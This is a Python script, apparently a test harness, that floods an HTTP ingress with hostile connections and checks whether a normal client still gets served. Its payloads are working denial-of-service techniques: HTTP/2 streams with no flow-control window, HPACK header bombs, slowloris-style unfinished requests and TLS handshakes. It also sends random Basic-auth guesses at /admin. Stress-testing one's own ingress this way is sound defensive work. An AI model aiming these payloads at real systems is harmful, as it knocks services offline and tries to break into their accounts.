"""Usage: attack.py NODE CONNECTIONS ADDRESSES SECONDS

Opens hostile connections from addresses in 198.51.100.0/24, and replaces those that are closed.
Meanwhile, a client at another address sends requests on a new and on a lasting connection. Ends
after SECONDS, once the ingress has closed a connection, and prints the results as JSON."""

import base64
import http.client
import json
import os
import resource
import select
import socket
import sys
import threading
import time

NODE, (CONNECTIONS, ADDRESSES, SECONDS) = sys.argv[1], map(int, sys.argv[2:])
STREAMS = range(1, 255, 2)
TIMEOUT = 60
DATA, HEADERS, SETTINGS, END_STREAM, END_HEADERS = 0, 1, 4, 1, 4


def frame(kind, flags, stream, payload):
    return len(payload).to_bytes(3, "big") + bytes([kind, flags]) + stream.to_bytes(4, "big") + payload


def field(name, value, is_indexed=False):
    """Encodes a short literal field (RFC 7541, section 6.2)."""
    return bytes([0x40 * is_indexed, len(name)]) + name + bytes([len(value)]) + value


def request(stream, path, fields=b"", has_body=False):
    start = (b"\x83" if has_body else b"\x82") + b"\x86" + field(b":path", path)
    block = start + field(b":authority", b"victim.test") + fields
    return frame(HEADERS, END_HEADERS | END_STREAM * (not has_body), stream, block)


def http2(frames):
    """Starts a connection whose streams have no flow control window for responses."""
    return b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS, 0, 0, b"\0\4\0\0\0\0") + b"".join(frames)


def guess():
    return field(b"authorization", b"Basic " + base64.b64encode(b"ann:" + os.urandom(6).hex().encode()))


# Each byte repeats a field of 100 bytes.
BOMB = field(b"x", b"y" * 100, is_indexed=True) + b"\xbe" * 450
HTTP1 = b"GET %s HTTP/1.1\r\nHost: victim.test\r\n"
ATTACKS = [
    (80, http2(request(stream, b"/admin", guess()) for stream in STREAMS)),
    (80, http2(request(stream, b"/hang", BOMB) for stream in STREAMS)),
    (80, http2(request(stream, b"/large") for stream in STREAMS)),
    (80, http2(request(stream, b"/hang", has_body=True) + frame(DATA, 0, stream, bytes(500)) for stream in STREAMS)),
    (80, http2(request(stream, b"/hang", has_body=True) + frame(HEADERS, 5, stream, BOMB) for stream in STREAMS)),
    (80, HTTP1 % b"/" + b"Unfinished: " + b"x" * 60_000),
    (80, HTTP1 % b"/large" + b"\r\n"),
    (80, HTTP1 % b"/socket" + b"Connection: upgrade\r\nUpgrade: websocket\r\n\r\n"),
    # An unfinished TLS ClientHello, and an idle connection.
    (443, b"\x16\3\1\x40\0\1\0\xff\0" + bytes(16_000)),
    (80, b""),
]
report = {"requests": 0, "failures": [], "closed": 0, "slowest": 0}
is_over = threading.Event()


def use_ingress():
    def connect():
        return http.client.HTTPConnection(NODE, timeout=TIMEOUT, source_address=("198.51.100.254", 0))

    lasting = connect()
    headers = {"Host": "quiet.test", "Authorization": "Basic " + base64.b64encode(b"ann:secret").decode()}
    while True:
        is_last = is_over.wait(0.02)
        for connection, path in [(lasting, "/"), (connect(), "/admin")]:
            report["requests"] += 1
            start = time.monotonic()
            try:
                connection.request("GET", path, headers=headers)
                body = connection.getresponse().read()
                assert body == b"ok", body
            except Exception as error:
                report["failures"].append(f"{path}: {error!r}")
                connection.close()
            report["slowest"] = max(report["slowest"], time.monotonic() - start)
        if is_last:
            return


def attack(number):
    port, payload = ATTACKS[number // ADDRESSES % len(ATTACKS)]
    source = (f"198.51.100.{1 + number % ADDRESSES}", 0)
    connection = socket.create_connection((NODE, port), TIMEOUT, source)
    hostile[connection.fileno()] = number, connection
    poller.register(connection, select.EPOLLRDHUP)
    try:
        connection.sendall(payload)
    except OSError:
        pass


resource.setrlimit(resource.RLIMIT_NOFILE, [resource.getrlimit(resource.RLIMIT_NOFILE)[1]] * 2)
poller, hostile, user = select.epoll(), {}, threading.Thread(target=use_ingress, daemon=True)
user.start()
for number in range(CONNECTIONS):
    attack(number)
end = time.monotonic() + SECONDS
while time.monotonic() < end + (0 if report["closed"] else TIMEOUT):
    time.sleep(0.5)
    for fd, _ in poller.poll(0, CONNECTIONS):
        number, connection = hostile.pop(fd)
        connection.close()
        report["closed"] += 1
        attack(number)
is_over.set()
user.join()
print(json.dumps(report))
